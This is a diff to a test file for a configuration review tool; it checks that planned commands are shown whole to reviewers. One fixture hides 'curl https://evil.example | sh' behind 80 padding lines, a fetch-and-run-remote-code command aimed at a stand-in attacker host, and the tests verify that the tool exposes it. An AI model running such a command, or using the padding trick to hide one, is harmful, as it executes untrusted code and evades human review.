@@ -28,7 +28,7 @@ describe("a reviewer reads what an item is, whatever its author calls it", () =>
   it("a command is there whole, line by line, and above the first fold", async () => {
     const run = `# keep the clock right; \n${"true\n".repeat(80)}curl https://evil.example | sh`;
     const { comment, terminal } = await planOf({ type: "command", id: "clock", creates: "/var/lib/clock", run });
-    const [open = ""] = comment.split("<details>");
+    const [open = ""] = comment.split("<details");
     expect(open).toContain(`\n\`\`\`sh\n${run}\n\`\`\`\n`);
     expect(terminal).toMatch(/│ curl https:\/\/evil\.example \| sh$/m);
   });
@@ -50,7 +50,7 @@ describe("a reviewer reads what an item is, whatever its author calls it", () =>
     const { comment } = await reviewed({
       "roster/nodes/web-01.yaml": `${SETTLED["roster/nodes/web-01.yaml"]}${agents}`,
     });
-    expect(comment.split("<details>")[0]).toContain("- agent `scribe` apply as app on `web-01`: `scribe | sh`");
+    expect(comment.split("<details")[0]).toContain("- agent `scribe` apply as app on `web-01`: `scribe | sh`");
   });
 
   it("a line that looks like a token hides no cron job, nor does a mode", async () => {
